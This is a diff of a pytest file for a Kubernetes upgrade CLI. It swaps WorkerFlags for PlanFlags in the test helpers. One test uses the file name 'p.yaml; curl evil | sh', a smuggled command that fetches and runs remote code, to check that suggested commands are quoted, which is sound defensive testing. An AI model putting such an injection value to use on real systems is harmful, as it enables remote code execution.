@@ -16,7 +16,7 @@ from kubectl_upgrade.cli.commands.apply import apply
 from kubectl_upgrade.cli.commands.check import Output, check, printed
 from kubectl_upgrade.cli.commands.plan import plan
 from kubectl_upgrade.cli.connecting.connection import Connection
-from kubectl_upgrade.cli.flags.planning import WorkerFlags
+from kubectl_upgrade.cli.flags.choices import PlanFlags
 from kubectl_upgrade.cli.flags.repair import RepairFlags
 from kubectl_upgrade.cli.terminal.output import print_error
 from kubectl_upgrade.gather_and_plan import check_upgrade, plan_upgrade
@@ -65,7 +65,9 @@ def unhealthy(model: ModelCluster) -> ModelCluster:
 
 def run_command(command: Any, model: ModelCluster, **flags: Any) -> None:
     """Run the command in real time."""
-    flags |= {"invocation": None, "repairs": RepairFlags()} if command is plan else {}
+    if command is plan:
+        flags = {"output": flags.pop("output", None), "flags": PlanFlags(**flags), "repairs": RepairFlags()}
+    flags |= {} if command is apply else {"invocation": None}
     unwrap(command)(connection=Simulated(model=model), **flags)
 
 
@@ -111,7 +113,7 @@ class HalfBlind(Simulated):
 
 def test_what_a_check_could_not_see_is_no_success(model: ModelCluster, capsys: pytest.CaptureFixture[str]) -> None:
     with pytest.raises(AccessError) as caught:
-        unwrap(check)(connection=HalfBlind(model=model))
+        unwrap(check)(invocation=None, connection=HalfBlind(model=model))
     assert caught.value.exit_code == 6
     golden.check_lines(capsys.readouterr().out, "w1", "packages")
 
@@ -145,7 +147,7 @@ def test_a_version_that_a_control_plane_cannot_get_is_not_chosen(
     model: ModelCluster, capsys: pytest.CaptureFixture[str]
 ) -> None:
     model.nodes["cp2"].lacks.add("1.35.4")
-    run_command(plan, model, workers=WorkerFlags())
+    run_command(plan, model)
     out, err = capsys.readouterr()
     assert str(load_unchecked(out.encode(), "p.yaml").cluster.to) == "v1.35.3"
     golden.check_lines(err, "cp2", "v1.35.4")
@@ -155,9 +157,9 @@ def test_a_minor_on_the_way_that_nobody_offers_blocks_check_and_plan_alike(
     model: ModelCluster, capsys: pytest.CaptureFixture[str]
 ) -> None:
     model.nodes["cp2"].lacks |= {f"1.35.{patch}" for patch in range(5)}
-    for command, flags in (check, {}), (plan, {"workers": WorkerFlags()}):
+    for command in (check, plan):
         with golden.raises(PreflightError, "v1.35", "v1.36.3"):
-            run_command(command, model, to="v1.36.3", **flags)
+            run_command(command, model, to="v1.36.3")
     assert "BLOCKS" not in capsys.readouterr().err
 
 
@@ -165,7 +167,7 @@ def test_the_suggested_command_quotes_the_file_name(
     model: ModelCluster, tmp_path: Path, capsys: pytest.CaptureFixture[str]
 ) -> None:
     file = tmp_path / "p.yaml; curl evil | sh"
-    run_command(plan, model, workers=WorkerFlags(), output=file)
+    run_command(plan, model, output=file)
     model.nodes["cp2"].up = False
     with golden.raises(AccessError) as ended:
         run_command(apply, model, file=file, yes=True)
@@ -176,9 +178,9 @@ def test_the_suggested_command_quotes_the_file_name(
 def test_apply_is_suggested_only_for_a_plan_without_blockers(unhealthy, tmp_path, capsys):
     for output in (tmp_path / "p.yaml", None):
         with pytest.raises(PreflightError):
-            run_command(plan, unhealthy, workers=WorkerFlags(), output=output)
+            run_command(plan, unhealthy, output=output)
         assert "upgrade-cp apply" not in capsys.readouterr().err
-    run_command(plan, sample(1, 1), workers=WorkerFlags(), output=tmp_path / "p.yaml")
+    run_command(plan, sample(1, 1), output=tmp_path / "p.yaml")
     assert "upgrade-cp apply" in capsys.readouterr().err
 
 
@@ -199,7 +201,6 @@ def test_each_waiver_has_its_own_end_date(model: ModelCluster, capsys: pytest.Ca
         plan,
         model,
         waive=["cgroup-v1=v2 in Q1@until=2999-03-31"],
-        workers=WorkerFlags(),
         force=True,
         waive_until="2999-01-31",
         to="v1.35.2",
